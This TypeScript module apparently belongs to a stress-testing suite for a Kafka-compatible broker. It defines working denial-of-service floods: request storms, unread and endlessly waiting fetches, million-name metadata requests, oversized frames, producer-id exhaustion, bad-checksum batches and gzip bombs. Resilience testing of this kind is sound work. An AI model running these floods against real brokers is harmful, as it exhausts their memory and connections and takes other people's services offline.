import { setTimeout as sleep } from "node:timers/promises";
import { gzipSync } from "node:zlib";
import { crc32c } from "@sordini/base";
import { BatchBuilder, type Compression } from "@sordini/records";
import { type Attack, isOver, leftMs, type Target } from "../attack.ts";
import { openSockets, type RawSocket, type SocketShape, stillOpen } from "./raw-socket.ts";
import {
  apiVersionsRequest,
  fetchRequest,
  kafkaProduceRequest,
  lengthOf,
  metadataRequest,
} from "./requests.ts";

// Sound requests, more of them or larger ones than anybody has use for.

const mebibyte = 1 << 20;

interface Flood extends SocketShape {
  readonly connections: number;
  /** What is sent next, on all of them alike. */
  readonly next: () => Uint8Array;
}

/** Sends as fast as the node takes it, and waits for no answer. */
async function flood(target: Target, { connections, next, ...shape }: Flood): Promise<string> {
  const sockets = await openSockets(target.client, connections, shape);
  let sentBytes = 0;
  const pump = async (socket: RawSocket): Promise<void> => {
    while (socket.isOpen && !isOver(target)) {
      const bytes = next();
      await Promise.race([socket.write(bytes), sleep(leftMs(target))]);
      sentBytes += bytes.length;
      await sleep(1);
    }
  };
  await Promise.all(sockets.map(pump));
  const open = sockets.filter(({ isOpen }) => isOpen).length;
  const receivedBytes = sockets.reduce((sum, socket) => sum + socket.receivedBytes, 0);
  const told = `${mib(sentBytes)} MiB sent, ${mib(receivedBytes)} read`;
  return `${told}, ${open} of ${sockets.length} connections still open`;
}

function mib(bytes: number): number {
  return Math.round(bytes / mebibyte);
}

function repeated(request: Uint8Array, count: number): Buffer {
  return Buffer.concat(Array.from({ length: count }, () => request));
}

export const tinyRequests: Attack = {
  name: "kafka-tiny",
  what: "300 connections that ask for the versions 10,000 times at once, and again",
  strike: (target) => {
    const bytes = repeated(apiVersionsRequest, 10_000);
    return flood(target, { connections: 300, next: () => bytes });
  },
};

export const unreadAnswers: Attack = {
  name: "kafka-unread",
  what: "100 connections that ask for 64 MiB of records again and again, and read nothing",
  values: { count: 64, bytes: mebibyte - 4096 },
  incompressible: true,
  strike: (target) => {
    const bytes = repeated(fetchRequest(target, { maxWaitMs: 500, sessionEpoch: -1 }), 100);
    return flood(target, { connections: 100, reads: false, next: () => bytes });
  },
};

export const longFetches: Attack = {
  name: "kafka-long-fetches",
  what: "500 connections with 100 fetches each that wait for as long as they can say",
  strike: async (target) => {
    const waits = { maxWaitMs: 0x7fff_ffff, minBytes: 0x7fff_ffff, sessionEpoch: -1 };
    const bytes = repeated(fetchRequest(target, waits), 100);
    const sockets = await openSockets(target.client, 500);
    for (const socket of sockets) void socket.write(bytes);
    await sleep(leftMs(target));
    return stillOpen(sockets);
  },
};

export const fetchSessions: Attack = {
  name: "kafka-sessions",
  what: "200 connections that begin one fetch session after the other",
  strike: (target) => {
    const bytes = repeated(fetchRequest(target, { maxWaitMs: 0, sessionEpoch: 0 }), 50);
    return flood(target, { connections: 200, next: () => bytes });
  },
};

function manyNames(name: string, count: number): Attack {
  return {
    name,
    what: `Metadata with ${count.toLocaleString("en")} names, from 4 connections`,
    strike: (target) => {
      const names = Array.from({ length: count }, (_, index) => `stranger-${index}`);
      const bytes = metadataRequest(names);
      return flood(target, { connections: 4, next: () => bytes });
    },
  };
}

export const wholeButWaiting: Attack = {
  name: "kafka-waiting",
  what: "40 connections with 64 fetches that wait, and requests of 90 MB behind them",
  strike: async (target) => {
    const waits = { maxWaitMs: 60_000, minBytes: 0x7fff_ffff, sessionEpoch: -1 };
    const fetches = repeated(fetchRequest(target, waits), 64);
    const size = 90_000_000;
    const large = Buffer.concat([lengthOf(size), Buffer.alloc(size)]);
    const sockets = await openSockets(target.client, 40);
    for (const socket of sockets) {
      void socket.write(fetches);
      await Promise.race([socket.write(large), sleep(leftMs(target))]);
    }
    await sleep(leftMs(target));
    return stillOpen(sockets);
  },
};

export const newProducers: Attack = {
  name: "kafka-producer-ids",
  what: "batches of made-up producer ids, a new one for each",
  strike: (target) => {
    const builder = new BatchBuilder({ bytesMax: 1024 });
    builder.append({ value: "x" }, Date.now());
    let id = 1e6;
    const next = (): Buffer => {
      const requests = Array.from({ length: 50 }, () =>
        kafkaProduceRequest(
          target,
          builder.build({ crc32c, producer: { id: id++, epoch: 0, baseSequence: 0 } }),
        ),
      );
      return Buffer.concat(requests);
    };
    return flood(target, { connections: 10, next });
  },
};

export const wrongChecksums: Attack = {
  name: "kafka-crc",
  what: "batches of 900 kB whose checksum is wrong",
  strike: (target) => {
    const builder = new BatchBuilder({ bytesMax: mebibyte });
    builder.append({ value: Buffer.alloc(900_000) }, Date.now());
    const batch = builder.build({ crc32c: (bytes) => crc32c(bytes) ^ 1 });
    const bytes = kafkaProduceRequest(
      { ...target, partitions: target.partitions.slice(0, 1) },
      batch,
    );
    return flood(target, { connections: 10, next: () => bytes });
  },
};

export const gzipBombs: Attack = {
  name: "kafka-gzip",
  what: "gzip batches of 64 kB that unpack to 64 MiB, from 30 connections",
  strike: (target) => {
    const builder = new BatchBuilder({ bytesMax: 65 * mebibyte });
    builder.append({ value: Buffer.alloc(64 * mebibyte - 1024) }, Date.now());
    const compression: Compression = {
      compress: (_, bytes) => gzipSync(bytes),
      decompress: (_, bytes) => bytes,
    };
    const batch = builder.build({ crc32c, compressWith: { codec: "gzip", compression } });
    const bytes = kafkaProduceRequest(
      { ...target, partitions: target.partitions.slice(0, 1) },
      batch,
    );
    return flood(target, { connections: 30, next: () => bytes });
  },
};

export const floodAttacks: readonly Attack[] = [
  tinyRequests,
  unreadAnswers,
  longFetches,
  fetchSessions,
  manyNames("kafka-names", 240_000),
  manyNames("kafka-million-names", 1_000_000),
  wholeButWaiting,
  newProducers,
  wrongChecksums,
  gzipBombs,
];
